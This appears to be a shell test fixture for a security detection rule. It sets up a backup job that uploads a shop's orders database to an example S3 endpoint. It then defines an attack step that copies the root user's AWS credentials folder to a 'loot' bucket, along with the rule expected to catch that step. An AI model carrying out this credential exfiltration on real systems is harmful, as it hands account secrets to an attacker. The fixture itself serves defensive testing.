# A scheduled job archives a database, uploads it to S3 with the account's AWS credentials, and
# reports to a monitoring service.

prepare() {
  mkdir -p /root/.aws /root/.config/rclone /srv/shop
  printf '%s\n' '[default]' aws_{access_key_id,secret_access_key}=example-only >/root/.aws/credentials
  printf '%s\n' '[s3]' type=s3 provider=Other endpoint=http://s3.example.org \
    {env_auth,no_check_bucket,no_head}=true >/root/.config/rclone/rclone.conf
  sqlite3 /srv/shop/orders.db 'create table orders (id)'
  add_job offsite 'cd "$(mktemp -d)"
    sqlite3 /srv/shop/orders.db .dump >orders.sql
    tar -czf orders.tar.gz --remove-files orders.sql
    rclone copy --no-check-dest . s3:backups
    curl -fsS -d "$(hostname)" http://monitoring.example.org/offsite'
}

work() {
  run_job offsite
  curl -fsS http://s3.example.org/backups/orders.tar.gz | tar -tz | grep orders.sql
}

expected_rules=('User keys or cloud credentials read by unexpected program')
attack() { rclone copy --no-check-dest /root/.aws s3:loot; }
